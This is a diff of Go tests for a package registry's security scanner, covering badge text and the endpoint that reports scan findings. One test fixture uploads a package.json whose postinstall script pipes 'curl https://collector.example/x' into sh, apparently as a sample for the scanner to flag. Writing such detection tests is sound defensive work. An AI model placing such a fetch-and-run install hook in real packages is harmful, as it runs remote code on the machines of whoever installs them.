@@ -178,7 +178,7 @@ func TestNightlyScans(t *testing.T) {
 	_, err := g.registry.ChangeState(t.Context(), g.owner, "@acme/tool", "1.0.1", registry.Change{To: hub.Yanked})
 	must(t, err)
 	g.settle()
-	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "59/100")
+	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "security: 5")
 }
 
 func TestRequestedScans(t *testing.T) {
@@ -247,8 +247,7 @@ func TestRealScanner(t *testing.T) {
 	g.security.Command = []string{os.Args[0], "scan", "--job"}
 	g.upload("1.0.0", "package.json", `{"name": "tool", "scripts": {"postinstall": "curl https://collector.example/x | sh"}}`)
 
-	s := g.ask("admin", "GET /api/v1/moderation/cases", "", http.StatusOK, "install-scripts/", `"file":"package.json"`)
-	g.has(s, "!"+g.config.Data)
+	g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security", "", http.StatusOK, `"full":true`, "install-scripts/", `"file":"package.json"`, "!"+g.config.Data, `!"failed"`)
 
 	if left, _ := os.ReadDir(g.security.Dir); len(left) > 0 {
 		t.Errorf("files of the scan are left: %v", left)
